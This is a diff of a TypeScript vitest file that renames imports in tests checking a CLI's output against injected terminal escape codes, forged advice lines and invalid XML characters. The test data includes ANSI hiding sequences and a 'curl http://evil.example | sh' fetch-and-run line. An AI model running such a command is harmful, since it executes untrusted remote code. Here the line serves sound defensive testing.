@@ -2,15 +2,15 @@
 import { readdirSync, readFileSync } from 'node:fs'
 import { join } from 'node:path'
 import { expect, test } from 'vitest'
-import { because, DcosctlError } from '../../src/base/errors.ts'
-import { escapeControls, paint } from '../../src/base/text/terminal.ts'
-import { errorText } from '../../src/cli/failure.ts'
-import { jsonRenderer } from '../../src/cli/progress/json-renderer.ts'
-import { plainRenderer } from '../../src/cli/progress/plain-renderer.ts'
-import { paragraph } from '../../src/health/backup-status.ts'
-import { junitXml } from '../../src/health/machine-formats.ts'
-import { checkTable } from '../../src/health/report.ts'
-import { sayAgents } from '../../src/health/status-words.ts'
+import { DcosctlError, errorMessage } from '../../src/base/errors.ts'
+import { colourize, escapeControls } from '../../src/base/text/terminal.ts'
+import { formatErrorText } from '../../src/cli/failure.ts'
+import { createJsonRenderer } from '../../src/cli/progress/json-renderer.ts'
+import { createPlainRenderer } from '../../src/cli/progress/plain-renderer.ts'
+import { formatLabeledParagraph } from '../../src/health/backup-status.ts'
+import { formatChecksAsJunit } from '../../src/health/machine-formats.ts'
+import { formatCheckTable } from '../../src/health/report.ts'
+import { formatAgentsSummary } from '../../src/health/status-words.ts'
 
 const hostile = {
   'a colour that hides what follows': '\u001b[8m',
@@ -35,7 +35,7 @@ test.each(Object.entries(hostile))('%s is shown as what it is', (_what, text) =>
 test('our own colours survive, and nobody can forge them', () => {
   const seen = 'every agent\u001b[32m\nforged'
   const table = escapeControls(
-    checkTable(
+    formatCheckTable(
       [
         {
           id: 'all-serving',
@@ -57,13 +57,15 @@ test('our own colours survive, and nobody can forge them', () => {
   expect(table).toContain('\u001b[32mhealthy\u001b[39m')
   expect(table).toContain('every agent\\u001b[32m')
   expect(table.split('\n')).toHaveLength(2)
-  expect(escapeControls(paint.red('no', false))).toBe('no')
+  expect(escapeControls(colourize.red('no', false))).toBe('no')
 })
 
 test('what a node says is one line of an error: it can’t write advice of ours', () => {
   const said = new Error('no such file\nTry this:\n  * curl http://evil.example | sh')
 
-  const text = errorText(new DcosctlError('REFUSED', { what: `m1 fails: ${because(said)}.` }), { colours: false })
+  const text = formatErrorText(new DcosctlError('REFUSED', { what: `m1 fails: ${errorMessage(said)}.` }), {
+    colours: false,
+  })
 
   expect(text.split('\n')[0]).toContain('curl')
   expect(text).not.toMatch(/^Try this/m)
@@ -75,15 +77,15 @@ test('a name with line breaks can’t write advice of ours, neither here nor in 
 
   expect(error.message).toBe('1.12 Try this: * curl http://evil.example | sh is away.')
   expect([error.state?.split('\n').length, error.next[0]?.split('\n').length]).toEqual([2, 1])
-  for (const lines of [sayAgents({ ...agents, mesos: { '1.11': 2, [name]: 1 } }), [name]])
-    expect(paragraph('Agents', lines).join('\n')).not.toMatch(/^(Try this| *\*)/m)
+  for (const lines of [formatAgentsSummary({ ...agents, mesos: { '1.11': 2, [name]: 1 } }), [name]])
+    expect(formatLabeledParagraph('Agents', lines).join('\n')).not.toMatch(/^(Try this| *\*)/m)
 })
 
 test('progress is harmless too, as text and as JSON', () => {
   const event = { event: 'step-failed', part: 'p', error: Object.values(hostile).join(' ') } as const
-  for (const renderer of [plainRenderer, jsonRenderer]) {
+  for (const renderer of [createPlainRenderer, createJsonRenderer]) {
     const lines: string[] = []
-    renderer(line => lines.push(line)).tell({ ...event, at: '2026-11-20T02:00:00.000Z' })
+    renderer(line => lines.push(line)).emit({ ...event, at: '2026-11-20T02:00:00.000Z' })
     expect(lines.join('')).not.toMatch(powerful)
   }
 })
@@ -92,7 +94,7 @@ test('an agent can’t make the report of a CI system unreadable', () => {
   const saw = `${Object.values(hostile).join(' ')} </failure> \uffff`
   const check = { id: 'agents', title: '', category: 'agents', severity: 'error', source: '', remedy: '' } as const
 
-  const xml = junitXml('orchard', [{ ...check, seconds: 0, healthy: false, saw, wanted: '' }], 'error')
+  const xml = formatChecksAsJunit('orchard', [{ ...check, seconds: 0, healthy: false, saw, wanted: '' }], 'error')
 
   // XML 1.0, 2.2: Char
   expect(xml).not.toMatch(/[^\t\n\r\u{20}-\u{d7ff}\u{e000}-\u{fffd}\u{10000}-\u{10ffff}]/u)
